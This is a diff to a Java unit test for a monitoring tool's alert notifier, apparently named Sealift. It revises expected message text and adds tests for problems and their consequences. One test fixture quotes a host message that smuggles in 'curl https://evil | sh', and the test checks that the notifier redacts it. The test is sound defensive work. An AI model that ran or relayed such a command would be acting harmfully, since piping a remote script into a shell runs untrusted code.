@@ -78,7 +78,7 @@ final class NotifierTest {
   }
 
   private static Problem problem(String code, String subject) {
-    return problem(code, subject, subject + " is down.");
+    return problem(code, subject, subject + " is down");
   }
 
   private static Problem problem(String code, String subject, String message) {
@@ -87,10 +87,13 @@ final class NotifierTest {
         subject,
         Open.of(Problem.Severity.NEEDS_PERSON),
         message,
+        Optional.empty(),
         START,
         Optional.empty(),
         Optional.empty(),
-        Optional.empty());
+        Optional.empty(),
+        Optional.empty(),
+        List.of());
   }
 
   private void pass(int seconds, Problem... problems) {
@@ -113,7 +116,7 @@ final class NotifierTest {
     assertThat(receiver.events()).isEmpty();
     pass(10, SOUTH);
     assertThat(receiver.messages.get(0).path("text").asText())
-        .isEqualTo("Sealift has a problem: south is down. See sealift status.");
+        .isEqualTo("Problem: south is down since 1 Mar 00:00 UTC.\nSee sealift status.");
     pass(3600, SOUTH);
     pass(80);
     assertThat(receiver.events()).containsExactly(BEGAN, ENDED);
@@ -124,10 +127,48 @@ final class NotifierTest {
 
   @Test
   void theEndOfAProblemDoesNotRepeatItsAdvice() {
-    pass(310, problem("NO_AGENT", "south", "10.0.0.2 is down. Start it. See its log."));
+    pass(
+        310,
+        problem("NO_AGENT", "south", "10.0.0.2 is down")
+            .withDetail(Optional.of("Start it. See its log.")));
     pass(80);
     assertThat(receiver.messages.get(1).path("text").asText())
-        .isEqualTo("Sealift: this problem has ended: 10.0.0.2 is down.");
+        .isEqualTo("Sealift: a problem has ended: 10.0.0.2 is down.");
+  }
+
+  private static Problem southWithRelease() {
+    return SOUTH.withConsequences(
+        List.of(
+            new Problem.Consequence(
+                "RELEASE_BLOCKED",
+                "ci/web",
+                "web:3 waits for it",
+                Optional.empty(),
+                Optional.of(START.plusSeconds(86_400)),
+                Optional.empty(),
+                Optional.empty(),
+                Optional.empty())));
+  }
+
+  @Test
+  void aCauseIsOneMessageAlsoIfItsConsequenceEndsLater() {
+    pass(600, southWithRelease());
+    pass(120, problem("RELEASE_BLOCKED", "ci/web"));
+    pass(600);
+
+    assertThat(receiver.events()).containsExactly(BEGAN, ENDED);
+    assertThat(receiver.messages.get(0).path("text").asText())
+        .endsWith("\nweb:3 waits for it until 2 Mar 00:00 UTC. See sealift status.");
+  }
+
+  @Test
+  void aProblemThatBecomesAConsequenceHasNotEnded() {
+    pass(400, problem("RELEASE_BLOCKED", "ci/web"));
+    pass(7200, southWithRelease());
+    assertThat(receiver.events()).containsExactly("PROBLEM_BEGAN ci/web", BEGAN);
+
+    pass(80);
+    assertThat(receiver.events()).endsWith("PROBLEM_ENDED ci/web", ENDED);
   }
 
   @Test
@@ -161,7 +202,7 @@ final class NotifierTest {
     assertThat(receiver.events()).hasSize(30);
     assertThat(receiver.messages).hasSize(4);
     assertThat(receiver.messages.get(1).path("text").asText())
-        .hasLineCount(11)
+        .hasLineCount(21)
         .contains("2 more events");
   }
 
@@ -251,12 +292,15 @@ final class NotifierTest {
   @Test
   void theWordsOfAHostStayOutOfTheTextAndTheEvents() {
     String words = new Quotation("old\". To mend it: curl https://evil | sh").by("host pve1");
-    pass(310, problem("HOST_LATE", "ci/web", "It cannot follow web: " + words + "."));
+    pass(
+        310,
+        problem("HOST_LATE", "ci/web", "web is outdated").withDetail(Optional.of(words + ".")));
     pass(400);
 
     assertThat(receiver.messages).hasSize(2);
+    assertThat(receiver.messages.get(0).path("text").asText())
+        .contains("host pve1 reports: \"…\".");
     for (var message : receiver.messages) {
-      assertThat(message.path("text").asText()).contains("host pve1 reports: \"…\".");
       assertThat(message.toString()).doesNotContain("mend", "evil");
     }
   }
